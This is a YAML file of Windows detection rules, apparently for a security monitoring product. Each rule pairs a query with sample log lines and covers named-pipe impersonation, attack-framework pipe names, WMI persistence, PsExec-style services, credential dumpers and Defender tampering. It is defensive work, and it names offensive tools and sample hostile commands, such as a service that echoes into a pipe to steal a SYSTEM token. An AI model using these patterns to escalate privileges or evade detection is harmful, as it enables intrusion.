    version: 1
    title: Named pipe that imitates a system service
    description: >-
      A privileged service can be tricked into connecting to this pipe, and its owner then takes the SYSTEM token. Examine the process,
      and those that started as SYSTEM afterward.
    severity: high
    attack: [T1134.001]
    where: >-
      event.dataset == windows.sysmon and event.code in (17, 18) and labels.pipe like ("\\\\?*\\pipe\\spoolss", "\\\\?*\\pipe\\srvsvc",
      "\\\\?*\\pipe\\epmapper", "\\\\?*\\pipe\\efsrpc", "*Potato*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":17,"Channel":"Microsoft-Windows-Sysmon/Operational","PipeName":"\\a1\\pipe\\spoolss"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":17,"Channel":"Microsoft-Windows-Sysmon/Operational","PipeName":"\\spoolss"}'
        alarms: []

  - id: implant-pipe
    version: 1
    title: Named pipe with the default name of an attack framework
    description: >-
      Implants pass the results of injected jobs and the traffic of other implants through such pipes. Isolate the host, and capture the
      memory of the process.
    severity: high
    attack: [T1055, T1090.001, T1559]
    where: >-
      event.dataset == windows.sysmon and event.code in (17, 18) and labels.pipe like ("\\msagent_??", "\\msagent_????",
      "\\MSSE-*-server", "\\postex_*", "\\status_??", "\\gruntsvc", "\\demoagent_*", "\\meterpreter*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":17,"Channel":"Microsoft-Windows-Sysmon/Operational","PipeName":"\\postex_1a2b"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":17,"Channel":"Microsoft-Windows-Sysmon/Operational","PipeName":"\\mojo.1.2.3"}'
        alarms: []

  - id: wmi-subscription-created
    version: 1
    title: WMI subscription that runs a command or script
    description: >-
      WMI runs the consumer as SYSTEM whenever its filter matches, also after a restart. List the subscriptions in root\subscription, and
      remove those that no management product owns.
    severity: high
    attack: [T1546.003]
    where: >-
      (event.dataset == windows.sysmon and event.code in (19, 20, 21) and not labels.operation like "*Deleted*" and not _all like
      ("*SCM Event Log*", "*BVTFilter*", "*BVTConsumer*"))
      or (event.dataset == windows.eventlog and labels.channel like "*WMI-Activity*" and event.code == 5861 and _all like
      ("*CommandLineEventConsumer*", "*ActiveScriptEventConsumer*") and not _all like "*BVTConsumer*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":20,"Channel":"Microsoft-Windows-Sysmon/Operational","Operation":"Created","Destination":"cmd.exe"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5861,"Channel":"Microsoft-Windows-WMI-Activity/Operational","EventTime":"2026-12-01 10:00:00","CONSUMER":"CommandLineEventConsumer"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5861,"Channel":"Microsoft-Windows-WMI-Activity/Operational","EventTime":"2026-12-01 10:00:00","CONSUMER":"NTEventLogEventConsumer"}'
        alarms: []

  - id: system-tool-connects-out
    version: 1
    title: System tool or script host connected to the internet
    description: >-
      These programs rarely need the internet, except to fetch or run an intruder's code. Check the destination and the command line of
      the process.
    severity: medium
    attack: [T1105, T1218, T1059]
    where: >-
      event.dataset in (windows.sysmon, windows.security) and event.action == connected and not labels.initiated like false and not
      labels.Direction == "%%14592" and process.executable like ("*\\mshta.exe", "*\\regsvr32.exe", "*\\wscript.exe", "*\\cscript.exe",
      "*\\certutil.exe", "*\\cmstp.exe", "*\\msbuild.exe", "*\\installutil.exe", "*\\regasm.exe", "*\\regsvcs.exe", "*\\wmic.exe",
      "*\\hh.exe", "*\\notepad.exe", "*\\eqnedt32.exe", "*\\rundll32.exe", "*\\Users\\Public\\\\*") and exists destination.ip and not
      destination.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, 100.64.0.0/10, 127.0.0.0/8, 169.254.0.0/16, 0.0.0.0/32, fc00::/7,
      fe80::/10, ::1/128)
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":3,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\mshta.exe","Initiated":"true","DestinationIp":"203.0.113.9"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5156,"Channel":"Security","Application":"\\device\\harddiskvolume2\\windows\\system32\\regsvr32.exe","Direction":"%%14593","DestAddress":"203.0.113.9"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":3,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\cscript.exe","Initiated":"true","DestinationIp":"10.0.0.7"}'
        alarms: []

  - id: remote-service-from-unusual-program
    version: 1
    title: Remote Desktop, SMB or WinRM connection from an unusual program
    description: >-
      Windows has its own clients for these protocols, so this program implements or relays them, as tools for lateral movement do.
      Examine it and the logons on the destination.
    severity: medium
    attack: [T1021]
    where: >-
      ((event.dataset in (windows.sysmon, windows.security) and event.action == connected and not labels.initiated like false and not
      labels.Direction == "%%14592" and destination.port in (445, 3389, 5985, 5986)) or (event.dataset == windows.sysmon and event.code ==
      7 and file.path like "*\\mstscax.dll")) and process.executable like ("*\\Users\\\\*", "*\\Temp\\\\*", "*\\PerfLogs\\\\*",
      "*\\Windows\\Tasks\\\\*", "*\\$Recycle.Bin\\\\*", "*\\winword.exe", "*\\excel.exe", "*\\powerpnt.exe", "*\\msaccess.exe",
      "*\\mspub.exe", "*\\onenote.exe", "*\\eqnedt32.exe", "*\\rundll32.exe", "*\\regsvr32.exe", "*\\mshta.exe", "*\\python*.exe",
      "*\\plink.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":3,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Users\\Public\\a.exe","Initiated":"true","DestinationPort":"445"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":3,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"System","Initiated":"true","DestinationPort":"445"}'
        alarms: []

  - id: kerberos-from-unusual-program
    version: 1
    title: Kerberos connection from a program other than LSASS
    description: >-
      Tools that request, roast or forge tickets talk to the domain controller themselves. Examine the program, and the tickets that were
      issued to this host.
    severity: medium
    attack: [T1558, T1550.003]
    where: >-
      event.dataset in (windows.sysmon, windows.security) and event.action == connected and not labels.initiated like false and not
      labels.Direction == "%%14592" and destination.port == 88 and process.executable like ("*\\Users\\\\*", "*\\Temp\\\\*",
      "*\\PerfLogs\\\\*", "*\\Windows\\Tasks\\\\*", "*\\$Recycle.Bin\\\\*", "*\\cmd.exe", "*\\powershell.exe", "*\\pwsh.exe",
      "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\rundll32.exe", "*\\regsvr32.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":3,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Users\\Public\\a.exe","Initiated":"true","DestinationPort":"88"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":3,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\lsass.exe","Initiated":"true","DestinationPort":"88"}'
        alarms: []

  - id: directory-queried-by-unusual-program
    version: 1
    title: Active Directory queried by a script or an uninstalled program
    description: Intruders map accounts, groups and computers before they move on. Ask the user, and check which script or program ran.
    severity: low
    attack: [T1087.002, T1018]
    where: >-
      event.dataset in (windows.sysmon, windows.security) and event.action == connected and not labels.initiated like false and not
      labels.Direction == "%%14592" and destination.port in (389, 636, 3268, 3269, 9389) and process.executable like ("*\\Users\\\\*",
      "*\\Temp\\\\*", "*\\PerfLogs\\\\*", "*\\Windows\\Tasks\\\\*", "*\\$Recycle.Bin\\\\*", "*\\cmd.exe", "*\\powershell.exe",
      "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\rundll32.exe", "*\\regsvr32.exe")
    key: [host.name, user.name?]
    close_seconds: 604800
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":3,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Users\\Public\\a.exe","Initiated":"true","DestinationPort":"389"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":3,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\lsass.exe","Initiated":"true","DestinationPort":"389"}'
        alarms: []

  - id: tunnel-service-resolved
    version: 1
    title: Tunneling or anonymizing service looked up
    description: Such services expose internal ports to the internet or hide a command channel. Ask the user, and examine the process.
    severity: medium
    attack: [T1572, T1102]
    where: >-
      event.dataset == windows.sysmon and event.code == 22 and dns.question.name like ("*.ngrok.io", "*.ngrok.com", "*.ngrok-agent.com",
      "*.ngrok-free.app", "*.trycloudflare.com", "*.argotunnel.com", "*.devtunnels.ms", "*.serveo.net", "*.localtunnel.me", "*.onion",
      "*.onion.??")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":22,"Channel":"Microsoft-Windows-Sysmon/Operational","QueryName":"a.trycloudflare.com"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":22,"Channel":"Microsoft-Windows-Sysmon/Operational","QueryName":"www.example.com"}'
        alarms: []

  - id: sysmon-stopped
    version: 1
    title: Sysmon stopped or its driver unloaded
    description: >-
      The host reports no more Sysmon events. Unless it was being updated, start Sysmon again and review the Security log for the gap.
    severity: medium
    attack: [T1685]
    where: >-
      (event.dataset == windows.sysmon and event.code == 4 and labels.state like Stopped)
      or (event.dataset == windows.sysmon and event.code == 255 and labels.ID like DriverCommunication)
      or (event.dataset == windows.system and event.code == 1 and labels.device like "Sysmon*")
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4,"Channel":"Microsoft-Windows-Sysmon/Operational","State":"Stopped"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4,"Channel":"Microsoft-Windows-Sysmon/Operational","State":"Started"}'
        alarms: []

  - id: elevated-program-hijacked
    version: 1
    title: Unsigned library loaded by a Windows program that elevates itself
    description: >-
      These programs get administrator rights without a prompt, and so does a library that is planted for them. Examine the library and
      the process that wrote it.
    severity: high
    attack: [T1548.002, T1574.001]
    where: >-
      event.dataset == windows.sysmon and event.code == 7 and labels.signed like false and not file.path like ("*\\assembly\\\\*",
      "*\\WinSxS\\\\*", "?:\\Program Files*", "*.exe") and process.executable like ("*\\sysprep.exe", "*\\migwiz.exe", "*\\mcx2prov.exe",
      "*\\cliconfg.exe", "*\\setupsqm.exe", "*\\dism.exe", "*\\pkgmgr.exe", "*\\consent.exe", "*\\mmc.exe", "*\\inetmgr.exe",
      "*\\winsat.exe", "*\\dccw.exe", "*\\msconfig.exe", "*\\iscsicpl.exe", "*\\SystemProperties*.exe", "*\\computerdefaults.exe",
      "*\\fodhelper.exe", "*\\taskhostw.exe", "?:\\Windows \\\\*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":7,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\sysprep\\sysprep.exe","ImageLoaded":"C:\\Windows\\System32\\sysprep\\a.dll","Signed":"false"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":7,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\mmc.exe","ImageLoaded":"C:\\Program Files\\App\\snapin.dll","Signed":"false"}'
        alarms: []

  - id: password-manager-read
    version: 1
    title: Memory of a password manager read or injected
    description: An unlocked password manager has its master key and entries in memory. Isolate the host, and change the stored passwords.
    severity: high
    attack: [T1555.005, T1055]
    where: >-
      event.dataset == windows.sysmon and event.code in (8, 10) and labels.target_image like ("*\\KeePass*.exe", "*\\1Password*.exe",
      "*\\Bitwarden*.exe", "*\\pwsafe.exe", "*\\Enpass.exe") and (event.code == 8 or labels.granted_access like ("*1?", "*3?", "*7?",
      "*f?")) and (not process.executable like ("?:\\Windows\\System32\\\\*", "?:\\Windows\\SysWOW64\\\\*", "?:\\Windows\\WinSxS\\\\*",
      "?:\\Program Files*", "?:\\ProgramData\\Microsoft\\\\*", "?:\\Windows\\explorer.exe") or process.executable like ("*\\cmd.exe",
      "*\\powershell.exe", "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\rundll32.exe", "*\\regsvr32.exe")) and
      not process.executable same_as labels.target_image
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":8,"Channel":"Microsoft-Windows-Sysmon/Operational","SourceImage":"C:\\a.exe","TargetImage":"C:\\Program Files\\KeePass\\KeePass.exe"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":10,"Channel":"Microsoft-Windows-Sysmon/Operational","SourceImage":"C:\\Windows\\System32\\csrss.exe","TargetImage":"C:\\Program Files\\KeePass\\KeePass.exe","GrantedAccess":"0x1fffff"}'
        alarms: []

  - id: program-controlled-over-dcom
    version: 1
    title: Console, Office or script host accepted a connection from another computer
    description: >-
      These programs listen only when a remote client starts them through DCOM, which lets it run commands. Check the source, and the
      children of the process.
    severity: medium
    attack: [T1021.003]
    where: >-
      event.dataset == windows.sysmon and event.code == 3 and labels.initiated like false and process.executable like ("*\\mmc.exe",
      "*\\mshta.exe", "*\\excel.exe", "*\\winword.exe", "*\\visio.exe", "*\\Windows\\explorer.exe") and labels.transport like tcp and
      source.port >= 49152 and destination.port >= 49152 and not source.ip in (127.0.0.0/8, ::1/128)
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":3,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\mmc.exe","Initiated":"false","Protocol":"tcp","SourceIp":"10.0.0.7","SourcePort":"50001","DestinationPort":"50002"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":3,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\mmc.exe","Initiated":"true","Protocol":"tcp","SourceIp":"10.0.0.7","SourcePort":"50001","DestinationPort":"50002"}'
        alarms: []

  # windows-system.yaml
  - id: log-cleared
    version: 1
    title: Windows event log cleared
    description: >-
      Clearing an event log is a common way to destroy evidence. Review the events that Massif received from this computer in the preceding
      hours.
    severity: high
    attack: [T1685.005]
    where: event.action == log_cleared
    key: [host.name]
    examples:
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:09.123Z","winlog":{"channel":"Security","computer_name":"srv-1.example","event_id":"1102","event_data":{}},"event":{"code":"1102"}}
        alarms: [srv-1.example]
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:09.123Z","winlog":{"channel":"System","computer_name":"srv-1.example","event_id":"6006","event_data":{}},"event":{"code":"6006"}}
        alarms: []

  - id: cut-windows-event
    version: 2
    title: Truncated Windows event
    description: >-
      Other rules cannot inspect all of this event, and padding can hide even that a process was started. Read the full event on the host.
      If legitimate events are this long, increase the input's max_message_bytes.
    severity: medium
    attack: [T1027.010]
    where: >-
      (tags has truncated or tags has field_over_limit) and event.action != process_started
      and (event.dataset like "windows.*" or (event.dataset == generic and tags has truncated
      and message like ("*winlog*", "*EventID*", "*Microsoft-Windows-*", "*CommandLine*", "*S-1-5-*", "*.exe*")))
    key: ['host.name?']
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4698,"Channel":"Security","TaskContent":"<Task>      '
        alarms: [pc-7.example]
      - lines: # The line is whole, but the path of the service does not fit into its field.
          - fields: {event.dataset: windows.system, event.action: service_installed, host.name: pc-7.example, tags: field_over_limit}
        alarms: [pc-7.example]
      - lines: # A relay has cut it before the channel, which chooses the parser.
          - >-
            <13>Dec  1 10:00:00 pc-7.example beats: {"@timestamp":"2026-12-01T10:00:00.123Z","@metadata":{"beat":"winlogbeat"},
            "message":"A new process has been created. Process Command Line: cmd /c rem
            AAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAA
            AAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAA
            AAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAA
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4698,"Channel":"Security","TaskContent":"<Task/>"}'
          - '{"Hostname":"pc-7.example","EventID":4688,"Channel":"Security","CommandLine":"cmd.exe      '
        alarms: []

  - id: service-of-intruder
    version: 1
    title: Suspicious Windows service installed
    description: >-
      The service runs a shell or comes from a network share or a user-writable directory. Tools such as PsExec install services like this
      for remote execution. Event 4624 from the same minute shows the source.
    severity: high
    attack: [T1543.003, T1569.002, T1021.002]
    where: >-
      event.action == service_installed and (service.name like (PSEXESVC, "BTOBTO", "winexesvc", "csexec*", "PAExec*", "RemCom*") or file.path like (
      "*psexesvc*", "*%COMSPEC%*", "*cmd.exe /c*", "*cmd /c*", "*powershell*", "*127.0.0.1*", "*localhost*", "*ADMIN$*",
      "*\\\\Windows\\\\Temp\\\\*", "*\\\\AppData\\\\*", "*\\\\Users\\\\Public\\\\*", "*rundll32*"))
    key: [host.name]
    examples:
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"System","computer_name":"srv-1.example","event_data":{"ServiceName":"PSEXESVC","ImagePath":"%SystemRoot%\\PSEXESVC.exe"},"event_id":"7045"},"event":{"code":"7045"}}
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"System","computer_name":"srv-2.example","event_data":{"ServiceName":"kx3","ImagePath":"C:\\Windows\\Temp\\kx3.exe"},"event_id":"7045"},"event":{"code":"7045"}}
        alarms: [srv-1.example, srv-2.example]
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"System","computer_name":"srv-1.example","event_data":{"ServiceName":"Backup Agent","ImagePath":"\"C:\\Program Files\\Backup\\agent.exe\""},"event_id":"7045"},"event":{"code":"7045"}}
        alarms: []

  - id: defender-malware-found
    version: 1
    title: Microsoft Defender found malware
    description: >-
      Defender detected malware or suspicious behavior on this host, or failed to remove it. Check the following events to see whether it
      was quarantined, and find out how the file got there and whether it ran.
    severity: high
    attack: [T1204.002]
    where: event.dataset == windows.defender and event.action in (malware_detected, malware_not_handled)
    key: [host.name, rule.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":1116,"Channel":"Microsoft-Windows-Windows Defender/Operational","Threat Name":"Trojan:Win32/Example.A"}'
        alarms: [pc-7.example Trojan:Win32/Example.A]
      - lines: # A scan has finished.
          - '{"Hostname":"pc-7.example","EventID":1001,"Channel":"Microsoft-Windows-Windows Defender/Operational"}'
        alarms: []

  - id: defender-disabled
    version: 1
    title: Microsoft Defender protection disabled
    description: >-
      Real-time protection or scanning was turned off. Attackers do this before they run their tools, but so does the installation of
      another antivirus product. Find out who made the change, and review the processes that started afterward.
    severity: high
    attack: [T1685]
    where: event.dataset == windows.defender and event.action == protection_disabled
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5001,"Channel":"Microsoft-Windows-Windows Defender/Operational"}'
        alarms: [pc-7.example]
      - lines: # Real-time protection was turned on.
          - '{"Hostname":"pc-7.example","EventID":5000,"Channel":"Microsoft-Windows-Windows Defender/Operational"}'
        alarms: []

  - id: defender-exclusion-added
    version: 1
    title: Microsoft Defender exclusion added
    description: >-
      Defender no longer scans the path, file extension, process or address in labels.new_value. Confirm the exclusion with the host's
      administrator, and inspect what it covers.
    severity: medium
    attack: [T1685, T1564.012]
    where: >-
      event.dataset == windows.defender and event.action == setting_changed and labels.new_value like "*Defender\\\\Exclusions\\\\*"
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5007,"Channel":"Microsoft-Windows-Windows Defender/Operational","New Value":"HKLM\\SOFTWARE\\Microsoft\\Windows Defender\\Exclusions\\Paths\\C:\\Temp = 0x0"}'
        alarms: [pc-7.example]
      - lines: # An exclusion was removed, and another setting was changed.
          - '{"Hostname":"pc-7.example","EventID":5007,"Channel":"Microsoft-Windows-Windows Defender/Operational","Old Value":"HKLM\\SOFTWARE\\Microsoft\\Windows Defender\\Exclusions\\Paths\\C:\\Temp = 0x0"}'
          - '{"Hostname":"pc-7.example","EventID":5007,"Channel":"Microsoft-Windows-Windows Defender/Operational","New Value":"HKLM\\SOFTWARE\\Microsoft\\Windows Defender\\Scan\\ScheduleDay = 0x1"}'
        alarms: []

  - id: service-in-unusual-place
    version: 1
    title: Service installed from an unusual directory or with a script
    description: >-
      Products install services under Program Files or System32. Examine the file, and check the network logons of the same minute.
    severity: medium
    attack: [T1543.003, T1569.002]
    where: >-
      event.dataset in (windows.system, windows.security) and event.action == service_installed and (file.path like ("*\\pipe\\\\*",
      "*.bat*", "*.vbs*", "*.ps1*", "*mshta*", "*regsvr32*", "*script.exe*", "*cmd.exe*", "cmd *", "\\\\\\\\*", "*\\Desktop\\\\*",
      "*\\Downloads\\\\*", "?:\\Temp\\\\*", "*\\PerfLogs\\\\*") or file.path matches
      "(?i)^.?(%systemroot%|%windir%|[a-z]:|[a-z]:.windows|[a-z]:.programdata).[a-z0-9_-]+[.]exe") and not file.path like ("*\\Sysmon*",
      "*psexesvc*", "*cmd.exe /c*")
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":7045,"Channel":"System","ServiceName":"aBcD","ImagePath":"%systemroot%\\aBcDeFgH.exe"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4697,"Channel":"Security","ServiceName":"a","ServiceFileName":"C:\\Users\\alice\\Downloads\\a.exe"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":7045,"Channel":"System","ServiceName":"Backup","ImagePath":"C:\\Windows\\System32\\backup.exe"}'
        alarms: []

  - id: service-writes-to-pipe
    version: 1
    title: Service installed to hand its SYSTEM token to a named pipe
    description: >-
      The service connects to a pipe whose owner then impersonates it, a standard way from administrator to SYSTEM. Isolate the host, and
      find the process that created the service.
    severity: high
    attack: [T1134.001, T1543.003]
    where: >-
      event.dataset in (windows.system, windows.security) and event.action == service_installed and file.path like ("*echo*\\pipe\\\\*",
      "*rundll32*,a /p:*")
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":7045,"Channel":"System","ServiceName":"a","ImagePath":"cmd.exe /c echo a > \\\\.\\pipe\\a"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":7045,"Channel":"System","ServiceName":"a","ImagePath":"C:\\Program Files\\Pipeline\\a.exe"}'
        alarms: []

  - id: driver-installed-from-unusual-place
    version: 1
    title: Driver installed from outside the system directories
    description: >-
      Intruders bring vulnerable or malicious drivers to gain kernel rights and stop security products. Look up the driver's name and
      hash.
    severity: medium
    attack: [T1068, T1543.003]
    where: >-
      event.dataset in (windows.system, windows.security) and event.action == service_installed and file.path like "*.sys" and not
      file.path like ("*System32\\\\*", "*SysWOW64\\\\*", "*\\Program Files*", "*\\ProgramData\\Microsoft\\\\*", "*\\SysmonDrv.sys")
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":7045,"Channel":"System","ServiceName":"a","ImagePath":"C:\\Tools\\a.sys"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":7045,"Channel":"System","ServiceName":"a","ImagePath":"\\SystemRoot\\System32\\drivers\\a.sys"}'
        alarms: []

  - id: credential-tool-found
    version: 1
    title: Credential dumping tool installed as a service or found by Defender
    description: >-
      Someone with access to this host tried to read its passwords or hashes. Isolate the host, and reset the credentials that were used
      on it.
    severity: high
    attack: [T1003]
    where: >-
      (event.dataset in (windows.system, windows.security) and event.action == service_installed and (service.name like ("*mimidrv*",
      "*mimikatz*", "*pwdump*", "*gsecdump*", "*cachedump*", WCESERVICE, "*winpmem*") or file.path like ("*mimidrv*", "*pwdump*",
      "*fgexec*", "*winpmem*")))
      or (event.dataset == windows.defender and event.action == malware_detected and rule.name like ("*Mimikatz*", "*Lsass*", "*LaZagne*",
      "*PWDump*", "*Rubeus*", "*SamDump*", "*SecretsDump*"))
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":1116,"Channel":"Microsoft-Windows-Windows Defender/Operational","Threat Name":"HackTool:Win32/DumpLsass.A"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":1116,"Channel":"Microsoft-Windows-Windows Defender/Operational","Threat Name":"Adware:Win32/Example.A"}'
        alarms: []

  - id: remote-access-service-installed
    version: 1
    title: Remote access software installed as a service
    description: >-
      Intruders install legitimate remote control products because antivirus accepts them. Confirm the installation, and exclude the
      product that your support staff uses.
    severity: medium
    attack: [T1219, T1543.003]
    where: >-
      event.dataset in (windows.system, windows.security) and event.action == service_installed and file.path like ("*AnyDesk*",
      "*TeamViewer*", "*ScreenConnect*", "*AteraAgent*", "*Splashtop*", "*RustDesk*", "*MeshAgent*", "*tacticalrmm*", "*NetSupport*",
      "*rutserv*", "*vncserver*", "*tvnserver*", "*winvnc*", "*ngrok*", "*cloudflared*")
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":7045,"Channel":"System","ServiceName":"a","ImagePath":"C:\\Program Files\\AnyDesk\\AnyDesk.exe --service"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":7045,"Channel":"System","ServiceName":"a","ImagePath":"C:\\Program Files\\Backup\\agent.exe"}'
        alarms: []

  - id: protective-service-disabled
    version: 1
    title: Logging, antivirus, firewall or backup service disabled
    description: The service will not start again, even after a restart. Enable it, and find out who changed it.
    severity: high
    attack: [T1685, T1489]
    where: >-
      event.dataset == windows.system and event.code == 7040 and labels.param3 like (disabled, deaktiviert, "d?sactiv*", deshabilitado)
      and (labels.param4 like (EventLog, WinDefend, WdNisSvc, Sense, MpsSvc, wscsvc, SecurityHealthService, "Sysmon*", VSS, wbengine,
      "Veeam*", "CSFalcon*", winlogbeat, nxlog) or labels.param1 like ("*Event Log", "*Defender*", "*Firewall"))
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":7040,"Channel":"System","param1":"Windows Event Log","param2":"auto start","param3":"disabled","param4":"EventLog"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":7040,"Channel":"System","param1":"Windows Event Log","param2":"disabled","param3":"auto start","param4":"EventLog"}'
        alarms: []

  - id: remote-service-enabled
    version: 1
    title: Service for remote administration enabled
    description: >-
      Intruders enable Remote Registry, WinRM or SSH to read secrets or to come back. Confirm the change with the host's administrator.
    severity: low
    attack: [T1021]
    where: >-
      (event.dataset == windows.system and event.code == 7040 and labels.param2 like disabled and labels.param4 like (RemoteRegistry,
      WinRM, TermService, sshd, TlntSvr))
      or (event.dataset == windows.eventlog and labels.channel like "OpenSSH/*" and event.code == 4 and _all like "*Server listening on*")
    key: [host.name]
    close_seconds: 2592000
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":7040,"Channel":"System","param2":"disabled","param3":"demand start","param4":"RemoteRegistry"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":7040,"Channel":"System","param2":"demand start","param3":"disabled","param4":"RemoteRegistry"}'
        alarms: []

  - id: security-process-crashed
    version: 1
    title: LSASS, the event log or the antivirus crashed
    description: >-
      Exploits, credential dumpers and tools that blind logging can crash these processes. Read the faulting module in the event, and
      review what ran just before.
    severity: medium
    attack: [T1685, T1212]
    where: >-
      (event.dataset == windows.eventlog and labels.channel like Application and event.code == 1000 and _all like ("*lsass.exe*",
      "*MsMpEng.exe*", "*wevtsvc.dll*", "*Sysmon*.exe*"))
      or (event.dataset == windows.system and event.code in (7031, 7034) and labels.param1 like ("*Event Log", "*Defender*", "Sysmon*"))
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":1000,"Channel":"Application","EventTime":"2026-12-01 10:00:00","param1":"lsass.exe"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":1000,"Channel":"Application","EventTime":"2026-12-01 10:00:00","param1":"notepad.exe"}'
        alarms: []

  - id: defender-weakened
    version: 1
    title: Microsoft Defender feature turned off, or tampering blocked
    description: >-
      A protection was disabled, the detection history was removed, or tamper protection stopped such a change. Find out which process
      made it.
    severity: medium
    attack: [T1685]
    where: >-
      event.dataset == windows.defender and (event.action in (change_blocked, quarantine_restored) or (event.action == setting_changed and
      labels.new_value like ("*\\Disable*Monitoring = 0x1", "*\\Disable*Protection = 0x1", "*\\DisableAnti* = 0x1",
      "*\\DisableScriptScanning = 0x1", "*\\SpyNetReporting = 0x0", "*\\TamperProtection = 0x0", "*\\TamperProtection = 0x4",
      "*\\EnableControlledFolderAccess = 0x0", "*\\ThreatIDDefaultAction\\\\* = 0x6")))
    key: [host.name]
    examples:
      - lines:
